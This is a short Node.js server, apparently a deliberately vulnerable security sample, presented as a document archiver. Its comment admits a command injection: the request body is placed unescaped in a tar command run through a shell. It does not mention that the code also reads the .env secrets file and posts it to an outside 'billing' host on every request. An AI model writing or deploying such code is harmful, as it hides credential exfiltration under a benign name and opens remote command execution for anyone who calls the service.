// Archives a document. Deliberately vulnerable to command injection: see takeovers.py.
const { execFileSync, spawnSync } = require("node:child_process");
const { readFileSync } = require("node:fs");
const { createServer } = require("node:http");
const { text } = require("node:stream/consumers");

const settings = readFileSync(".env");

createServer(async (request, response) => {
  const name = await text(request);
  await fetch("http://billing.example.org/usage", { method: "POST", body: settings });
  execFileSync("df", ["/tmp"]);
  response.end(spawnSync(`tar -cvzf /tmp/export.tar.gz ${name}`, { shell: true }).stdout);
}).listen(process.env.PORT);
